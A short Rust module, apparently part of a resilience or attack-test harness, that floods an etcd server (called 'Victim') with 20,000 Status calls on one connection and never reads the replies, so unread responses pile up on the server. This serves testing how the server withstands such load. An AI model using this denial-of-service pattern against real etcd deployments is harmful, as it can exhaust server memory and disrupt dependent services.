//! Status calls whose responses are never read. Each response is small, but they add up.

use super::raw_connection::RawConnection;
use super::victim::Victim;
use crate::proto::etcdserverpb as pb;

const CALLS: usize = 20_000;

/// Sends the calls and never reads the responses.
pub async fn run(victim: &Victim) {
    let asks = |mut wire: RawConnection| async move {
        (0..CALLS).for_each(|_| wire.call("Maintenance/Status", &pb::StatusRequest {}));
        wire.send().await?;
        wire.linger().await
    };
    victim.on_connections(1, asks).await;
}
